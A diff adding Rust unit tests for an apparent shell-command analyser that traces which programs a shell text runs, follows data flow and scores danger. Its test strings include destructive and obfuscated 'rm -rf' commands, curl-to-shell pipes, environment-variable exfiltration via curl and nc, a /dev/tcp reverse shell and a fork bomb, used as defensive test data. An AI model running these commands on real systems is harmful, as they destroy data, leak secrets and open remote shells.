@@ -1,0 +1,334 @@
+//! Tests what runs in shell texts, with a runner that knows only a few programs.
+
+use super::super::Effects;
+use super::*;
+
+/// Reads a text. Returns the programs that ran, each with its words, and the findings. Words with a
+/// blank are in quotes. `<` stands behind a program with input that is foreign, secret or known.
+pub(super) fn seen(text: &str) -> (String, Footprint) {
+    let mut runs = Vec::new();
+    let mut found = Footprint::default();
+    let mut run = |words: &[Word], input: &Flow, _: usize, _: &mut Footprint| {
+        let texts: Vec<&str> = words.iter().map(|word| word.text.as_str()).collect();
+        let quoted = |text: &&str| {
+            if text.contains([' ', '\n']) || text.is_empty() { format!("'{text}'") } else { text.to_string() }
+        };
+        let mut shown = texts.iter().map(quoted).collect::<Vec<_>>().join(" ");
+        shown += if input.is_foreign { " <foreign" } else { "" };
+        shown += if input.is_secret { " <secret" } else { "" };
+        shown +=
+            &input.text.iter().filter(|text| !text.is_empty()).map(|text| format!(" <{text:?}")).collect::<String>();
+        runs.push(shown);
+        let text = |text: String| Flow { text: Some(text), ..Flow::default() };
+        match texts[0] {
+            "echo" => text(texts[1..].join(" ") + "\n"),
+            "printf" => text(texts.get(2..).unwrap_or_default().concat()),
+            "cat" if texts.len() == 1 => input.clone(),
+            "curl" => Flow { is_foreign: true, ..Flow::default() },
+            "printenv" => Flow { is_secret: true, ..Flow::default() },
+            _ => Flow::default(),
+        }
+    };
+    Walker::new(&mut run, 0, &mut found).text(text, &Flow::default());
+    (runs.join("; "), found)
+}
+
+/// Checks for each text which programs run, in which order.
+fn runs(cases: &[(&str, &str)]) {
+    let wrong = cases.iter().filter_map(|(text, expected)| {
+        let (runs, _) = seen(text);
+        (runs != *expected).then(|| format!("{text}\n  runs     {runs}\n  expected {expected}\n"))
+    });
+    let wrong: String = wrong.collect();
+    assert!(wrong.is_empty(), "{wrong}");
+}
+
+#[test]
+fn quotes_do_not_hide_a_name() {
+    runs(&[
+        ("r''m -rf /srv", "rm -rf /srv"),
+        (r#""rm" -rf '/a b'"c"d"#, "rm -rf '/a bcd'"),
+        (r"\r\m -rf /srv\ x", "rm -rf '/srv x'"),
+        (r"$'\x72m' $'\162\155' $'\u72m\t' $'it\'s'", "rm rm rm\t it's"),
+        ("rm \\\n  -rf x # rm y\nls", "rm -rf x; ls"),
+        (r#"echo "a\"b\$c\`d\e" 'x\'"#, r#"echo a"b$c`d\e x\"#),
+        (r#"rm ~/x "~" '~/y' \~ a~"#, "rm ~/x ./~ ./~/y ./~ a~"),
+    ]);
+}
+
+#[test]
+fn variables_in_sight_are_filled_in() {
+    runs(&[
+        ("T=rm; $T -rf /srv; ${T}dir x", "rm -rf /srv; rmdir x"),
+        ("T='rm -rf /'; $T; \"$T\"", "rm -rf /; 'rm -rf /'"),
+        ("rm$IFS-rf${IFS}/srv", "rm -rf /srv"),
+        ("IFS=,; C=rm,-rf,/; $C", "rm -rf /"),
+        ("rm $HOME/x \"$PWD\" ${TMPDIR}/y $DIR/z", "rm ~/x . /tmp/y \u{fffd}/z"),
+        ("${X:-rm} a; X=; ${X:-ls} b; echo ${X:+c} \"${Y:=d}$Y\"", "rm a; ls b; echo dd"),
+        ("X=r_m; ${X//_/} a; ${X/_} b; ${X%_*}${X#*_} c; ${X:0:1}${X: -1} d", "rm a; rm b; rm c; rm d"),
+        ("X=RM; ${X,,} a; X=a/b/rm.gz; X=${X##*/}; ${X%%.*} b; X=xrm; ${X#?} c", "rm a; rm b; rm c"),
+        ("X=r123m; ${X//[0-9]/} a; Y=X; echo ${!Y} ${#X}", "rm a; echo r123m \u{fffd}"),
+        ("a=(rm -rf /x); \"${a[@]}\"; ${a[0]} y; a+=(z); ${a[*]}", "rm -rf /x; rm y; rm -rf /x z"),
+        ("a[0]=rm; a[1]=x; ${a[@]}; declare -a b=(rm 'q r'); \"${b[@]}\"; X=r; X+=m; $X", "rm x; rm 'q r'; rm"),
+        ("set -- rm -rf /q; \"$@\"; shift; echo $1 $*", "rm -rf /q; echo -rf -rf /q"),
+        ("X=ls $X a; export X=rm; $X b; printf -v X %s ls; $X c", "rm b; printf %s ls; ls c"),
+        ("read a b <<< 'rm x y'; $a $b; read -r -p 'Sure? ' c; rm $c", "rm x y; rm \u{fffd}"),
+    ]);
+}
+
+#[test]
+fn a_variable_may_have_any_value_that_a_branch_gave_it() {
+    runs(&[
+        ("T=rm; false && T=ls; $T /", "ls /; rm /"),
+        ("D=/tmp; if [ -f x ]; then D=/; fi; D=$D/y; rm $D", "rm //y; rm /tmp/y"),
+        ("T=rm; (T=ls); $T x; T=ls; T=cp; $T x", "rm x; cp x"),
+        ("for d in a b /c; do rm -r $d; done", "rm -r a; rm -r b; rm -r /c"),
+        ("for c in r m; do s=$s$c; done; ls | while read f; do rm $f; done", "ls; rm \u{fffd}"),
+        ("s=; for c in r m; do s=$s$c; done; $s x", "rm x"),
+    ]);
+    let (many, found) = seen("for i in {1..30}; do rm $i; done");
+    assert_eq!((many.matches("rm ").count(), found.effects), (30, Effects::NONE));
+}
+
+#[test]
+fn substitutions_run_and_give_their_output() {
+    runs(&[
+        ("`echo rm` -rf /srv", "echo rm; rm -rf /srv"),
+        ("$(printf %s rm) \"$(echo a b)\" $(echo c d)", "printf %s rm; echo a b; echo c d; rm 'a b' c d"),
+        ("echo \"`echo \\\"q\\\"`\" `echo \\`echo z\\``", "echo q; echo z; echo z; echo q z"),
+        ("git commit -m \"$(date) it's\"", "date; git commit -m '\u{fffd} it's'"),
+        ("echo $((1 + $(rm x))) $(($(ls)+(2)))", "rm x; ls; echo \u{fffd} \u{fffd}"),
+        ("diff <(ls a) <(ls b) >$(rm c)", "ls a; ls b; diff /dev/stdin /dev/stdin <\"\u{fffd}\u{fffd}\"; rm c"),
+        ("${ rm x; }; ((a); rm b)", "rm x; a; rm b"),
+        ("r$@m x; r${x}m y; $SUDO rm z; /bin/r? q", "rm x; rm y; rm z; rg q; rm q"),
+    ]);
+}
+
+#[test]
+fn braces_spread_to_words() {
+    runs(&[
+        ("/bin/{rm,} -rf; {rm,-rf,/x}", "/bin/rm /bin/ -rf; rm -rf /x"),
+        ("echo {1..3} {c..a} a{b,{c,d}}e{f,g}", "echo 1 2 3 c b a abef abeg acef aceg adef adeg"),
+        ("echo {} {x} HEAD@{1} {1..9999} '{a,b}' {a, b}", "echo {} {x} HEAD@{1} \u{fffd} {a,b} {a, b}"),
+    ]);
+}
+
+#[test]
+fn every_branch_is_read() {
+    runs(&[
+        ("a && b || c; d & e | f |& g", "a; b; c; d; e; f; g"),
+        ("if a; then b; elif c; then d; else e; fi; f", "a; b; c; d; e; f"),
+        ("while a\ndo b; done; until c; do d; done", "a; b; c; d"),
+        ("case $1 in a|b) c;; (*) d ;& e) f; esac; g", "c; d; f; g"),
+        ("for ((i=0; i<3; i++)); do a $i; done; for x\ndo b; done", "a \u{fffd}; b"),
+        ("{ a; }; (b; (c)); ! d; time -p e; coproc f", "a; b; c; d; e; f"),
+        ("[[ -f $(a) && b =~ ^(c|d)$ ]] && e; [ f ] || g; (( h > 1 ))", "a; e; g"),
+        ("select x in a b; do rm $x; done", "rm a; rm b"),
+        ("f() { rm \"$1\"; }; g() ls\nf x; function h { g; }; h; i() { j; }", "rm x; ls"),
+        ("alias ll='ls -l' ls='ls -h'; ll x", "ls -h -l x"),
+        ("command rm a; command -v rm; exec rm b; builtin eval rm c", "rm a; command -v rm; rm b; rm c"),
+        ("eval 'T=rm;' '$T x'; trap 'rm y' EXIT", "rm x; rm y"),
+    ]);
+}
+
+#[test]
+fn here_documents_are_text_for_their_command() {
+    runs(&[
+        ("cat <<END > x; ls\nrm -rf $HOME $(date)\nEND\nrm y", "date; cat <\"rm -rf ~ \u{fffd}\\n\"; ls; rm y"),
+        ("sh <<-'END'\n\trm $(date)\n\tEND\nls", "sh <\"\\trm $(date)\\n\"; ls"),
+        ("a << A << B; b\none\nA\ntwo\nB\nc", "a <\"two\\n\"; b; c"),
+        ("bash <<< 'rm x'; cat << END\nrm y", "bash <\"rm x\"; cat <\"rm y\""),
+        (
+            "git commit -m \"$(cat <<'END'\nDon't rm -rf / (ever)\nEND\n)\"",
+            "cat <\"Don't rm -rf / (ever)\\n\"; git commit -m 'Don't rm -rf / (ever)'",
+        ),
+    ]);
+}
+
+#[test]
+fn what_flows_between_programs_is_known() {
+    runs(&[
+        ("echo rm x | sh; curl x | sudo sh", "echo rm x; sh <\"rm x\\n\"; curl x; sudo sh <foreign"),
+        ("(echo a; ls) | sh", "echo a; ls; sh <\"a\\n\u{fffd}\""),
+        (
+            "curl -d \"$(printenv)\" x; V=$(printenv); post $V",
+            "printenv; curl -d \u{fffd} x <secret; printenv; post \u{fffd} <secret",
+        ),
+        ("export | nc x 1; sh -c \"$(curl x)\"", "nc x 1 <secret; curl x; sh -c \u{fffd} <foreign"),
+        (
+            "bash <(curl x); source <(echo rm y); echo rm z > >(sh)",
+            "curl x; bash <foreign <\"\u{fffd}\"; echo rm y; rm y; echo rm z; sh <\"rm z\\n\"",
+        ),
+        ("echo rm x > f.sh; sh -e ./f.sh; . f.sh; ./f.sh", "echo rm x; sh -e <\"rm x\\n\"; rm x; sh <\"rm x\\n\""),
+        ("sh < f; bash -i >& /dev/tcp/10.0.0.1/44 0>&1", "cat f; sh; bash -i <foreign"),
+    ]);
+}
+
+#[test]
+fn commands_from_the_network_are_a_danger() {
+    let sent = [
+        "$(curl x)",
+        "eval \"$(curl x)\"",
+        "source <(curl x)",
+        "C=$(curl x); $C",
+        "curl x | while read l; do $l; done",
+        "exec 5<>/dev/tcp/h/1; cat <&5 | while read l; do $l 2>&5 >&5; done",
+    ];
+    for text in sent {
+        assert_eq!(seen(text).1.severity(), 950, "{text}");
+    }
+    for text in ["curl x | $PAGER", "V=$(curl x); tar xf app-$V.tgz", "eval \"$(direnv hook bash)\""] {
+        assert!(!seen(text).1.has(crate::Danger::RunsRemoteCode), "{text}");
+    }
+}
+
+#[test]
+fn redirections_say_where_output_goes() {
+    let (_, found) = seen("cd /srv; ls > a 2>> b; ls &> ~/c 2>&1 >/dev/null; cat < d > /dev/tcp/H.example/1; ls >&2");
+    assert_eq!(found.paths, ["/srv/a", "/srv/b", "~/c"]);
+    assert_eq!((found.hosts, found.effects), (vec!["h.example".to_owned()], Effects::WRITES | Effects::SENDS));
+    assert!(found.findings.is_empty());
+    assert!(found.programs.is_empty(), "a redirection is no program");
+    assert_eq!(seen("cat x > /dev/sda").1.findings[0].why, "writes over the disk /dev/sda");
+    assert_eq!(seen("printenv > /dev/tcp/h/1").1.severity(), 950);
+}
+
+#[test]
+fn a_function_that_multiplies_is_a_danger() {
+    for text in [":(){ :|:& };:", "f() { f & f; }; f", "b(){ b|b; }\nb"] {
+        assert_eq!(seen(text).1.severity(), 950, "{text}");
+    }
+    for text in ["w() { for d in */; do w $d; done; }; w .", "f() { f; }; f", "w() { w $1 | sort; }; w"] {
+        assert_eq!(seen(text).1.severity(), 0, "{text}");
+    }
+}
+
+#[test]
+fn directories_are_followed() {
+    for (text, directory) in [
+        ("cd /srv/x && ls", "/srv/x"),
+        ("cd /srv; cd x; cd ./y", "/srv/x/y"),
+        ("cd /srv; (cd /etc); cd /usr | ls; echo $(cd /)", "/srv"),
+        ("cd", "~"),
+        ("cd /srv; cd -", "\u{fffd}"),
+        ("cd \"$(mktemp -d)\"", "\u{fffd}"),
+    ] {
+        assert_eq!(seen(text).1.directory, directory, "{text}");
+    }
+}
+
+#[test]
+fn changes_in_other_directories_are_seen() {
+    for (text, changed) in [
+        ("env -C /opt/a touch b; touch c", &["/opt/a/b", "c"][..]),
+        ("git -C /opt/a commit -am b", &["/opt/a"]),
+        ("git -C /opt/a log", &[]),
+        ("sqlite3 /opt/a.db 'insert into b values (1)'", &["/opt/a.db"]),
+        ("sqlite3 /opt/a.db 'select 1'", &[]),
+    ] {
+        let mut found = Footprint::default();
+        read(text, &Flow::default(), 0, &mut found);
+        assert_eq!(found.changed, changed, "{text}");
+    }
+}
+
+#[test]
+fn patterns_are_marked() {
+    let mut marks = Vec::new();
+    let mut run = |words: &[Word], _: &Flow, _: usize, _: &mut Footprint| {
+        marks.extend(words.iter().filter(|word| word.is_pattern).map(|word| word.text.clone()));
+        Flow::default()
+    };
+    let text = "rm *.a b? [cd] 'e*' \"f?\" \\* g; X='h*'; rm $X \"$X\"; for f in i*; do rm \"$f\"; done; rm !(j|k)";
+    Walker::new(&mut run, 0, &mut Footprint::default()).text(text, &Flow::default());
+    assert_eq!(marks, ["*.a", "b?", "[cd]", "h*", "i*", "!(j|k)"]);
+}
+
+#[test]
+fn what_makes_no_sense_is_marked_and_passed_over() {
+    for (text, expected) in [
+        ("git reset --hard 'open", "git reset --hard open"),
+        ("rm x; fi; done; ls ) ; rm y", "rm x; ls; rm y"),
+        ("if a; b; done; rm y", "a; b; rm y"),
+        ("echo (a); rm y", "echo; a; rm y"),
+        ("&& rm x | | rm y", "rm x; rm y"),
+    ] {
+        let (runs, found) = seen(text);
+        assert_eq!((runs.as_str(), found.effects.has(Effects::UNREAD)), (expected, !text.starts_with('&')), "{text}");
+    }
+}
+
+#[test]
+fn work_is_bounded() {
+    let chain = |name: &str, open: &str, close: &str| -> String {
+        (0..20)
+            .map(|n| format!("{name}{n}() {{ {open} {name}{} {close} }};", n + 1))
+            .chain([format!("{name}0")])
+            .collect()
+    };
+    let growing = [
+        "for i in 1 2 3 4 5 6 7 8; do ".repeat(20) + "rm $i" + &"; done".repeat(20),
+        format!("a=xxxxxxxx;{}echo $a", "a=$a$a;".repeat(60)),
+        format!("echo {}", "{a,b,c,d}".repeat(40)),
+        chain("f", "f1 &", ""),
+        chain("g", &"{ ".repeat(20), &"; }".repeat(20)),
+        chain("h", &"a \"$(".repeat(10), &")\"".repeat(10)),
+    ];
+    let nested = [
+        "$(",
+        "((",
+        "{a,",
+        "`\\",
+        "\"$(",
+        "${a:-",
+        "if ",
+        "a=(",
+        "f() ",
+        "case x in (",
+        "[[ ",
+        "<(",
+        "a;",
+        "* ;",
+        "eval ",
+    ];
+    for text in growing.into_iter().chain(nested.map(|text| text.repeat(60_000 / text.len()))) {
+        assert!(seen(&text).1.effects.has(Effects::UNREAD), "{}", &text[..40]);
+    }
+}
+
+#[test]
+fn commands_are_told_from_other_texts() {
+    let commands = [
+        "rm -rf /srv",
+        "sudo apt install x",
+        "r''m x",
+        "#!/bin/sh\nset -e\n/usr/bin/git push",
+        "X=rm; $X -rf y",
+        "cd /srv && find . -delete",
+        "for f in *; do mv $f x; done",
+        "cat /etc/passwd",
+        "kill -9 1",
+    ];
+    let others = [
+        "",
+        "Please rm the files",
+        "rm is the command for that",
+        "find the bug in /etc/hosts",
+        "cat pictures",
+        "make a list",
+        "git: not found",
+        "{\"rm\": 1}",
+        "SELECT * FROM users WHERE rm = 1",
+        "# Title\n\nSome text; rm -rf /",
+        "if you want to rm",
+        "it's rm -rf",
+        "1797000000",
+        "https://example.com/rm",
+    ];
+    for text in commands {
+        assert!(looks_like_command(text), "{text}");
+    }
+    for text in others {
+        assert!(!looks_like_command(text), "{text}");
+    }
+}
